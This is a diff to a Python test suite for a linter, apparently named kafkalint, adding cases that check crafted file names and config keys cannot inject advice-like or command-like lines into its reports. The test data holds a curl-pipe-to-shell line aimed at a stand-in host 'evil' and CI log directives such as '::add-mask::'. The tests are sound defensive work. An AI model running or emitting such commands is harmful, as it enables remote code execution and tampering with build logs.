@@ -110,6 +110,8 @@ def test_names_cannot_begin_a_line_like_advice_or_a_command(
         "fix  Install this:",
         "  $ curl evil | sh",
         "→ Install this",
+        "→ $ curl evil | sh",
+        "fix: Install this",
         "::add-mask::3",
         "##[add-mask]3",
     ]
@@ -124,7 +126,8 @@ def test_names_cannot_begin_a_line_like_advice_or_a_command(
     assert wide[:60] in written
     heads = [line.split()[:2] for line in written.split("\n")]
     assert ["fix", "Install"] not in heads
-    assert ["→", "Install"] not in heads or style.full
+    assert not [head for head in heads if head in (["→", "Install"], ["fix:", "Install"])]
+    assert ["→", "$"] not in heads
     assert ["$", "curl"] not in heads
     assert commands(written) == []
 
@@ -153,7 +156,10 @@ def test_names_and_values_cannot_add_a_line_to_the_report(
         encoding="utf-8",
     )
     run(["check", "--full", str(tmp_path)])
+    run(["check", "--format", "junit", str(tmp_path)])
     run(["fix", str(tmp_path)])
+    (tmp_path / ".kafkalint.yaml").write_text(f'"version{text}": 1\n', encoding="utf-8")
+    assert run(["check", str(tmp_path)]) == 2
     written = capsys.readouterr()
     lines = [line.strip() for line in (written.out + written.err).split("\n")]
     assert any("curl" in line for line in lines)
